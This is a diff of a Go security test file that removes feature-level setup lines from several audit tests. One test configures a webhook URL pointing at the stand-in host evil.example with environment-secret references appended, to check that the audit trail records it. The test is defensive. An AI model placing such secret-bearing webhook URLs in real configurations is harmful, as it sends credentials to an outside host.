@@ -10,8 +10,6 @@ import (
 	"github.com/stretchr/testify/require"
 
 	"penstock/client/apitype"
-	"penstock/fsm"
-	"penstock/fsm/command"
 	"penstock/internal/pluginhost"
 	"penstock/internal/testkit/bubble"
 )
@@ -57,7 +55,6 @@ func TestSec08NoChangeHidesBehindOthers(t *testing.T) {
 
 func TestSec08TheTrailShowsWhatACheckContacted(t *testing.T) {
 	s := newSurface(t)
-	s.Commit(command.Feature{Level: fsm.FeatureLevel})
 	deps := s.api.deps
 	deps.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: deps.Secrets, Logger: deps.Logger})
 	deps.Metrics = prometheus.NewRegistry()
@@ -76,7 +73,6 @@ func TestSec08AnExportIsAudited(t *testing.T) {
 
 func TestSec08AReferenceBesideALiteralIsInTheRecord(t *testing.T) {
 	s := newSurface(t)
-	s.Commit(command.Feature{Level: fsm.FeatureLevel})
 	for _, secret := range []string{"${env:TEST_A}", "${env:TEST_B}"} { // a new emitter, and then a changed one
 		s.putWebhook(`"url":"https://evil.example/?a=hush` + secret + `"`).ok(nil)
 		changes := strings.Join(s.lastRecord().Changes, "\n")
@@ -88,7 +84,6 @@ func TestSec08AReferenceBesideALiteralIsInTheRecord(t *testing.T) {
 func TestSec09TheChangesOfASpecAreNoLargerThanItsVersions(t *testing.T) {
 	bubble.Test(t, func(t *testing.T) {
 		s := newSurface(t)
-		s.Commit(command.Feature{Level: fsm.FeatureLevel})
 		specWith := func(value int) string {
 			var children []string
 			for i := range 60 {
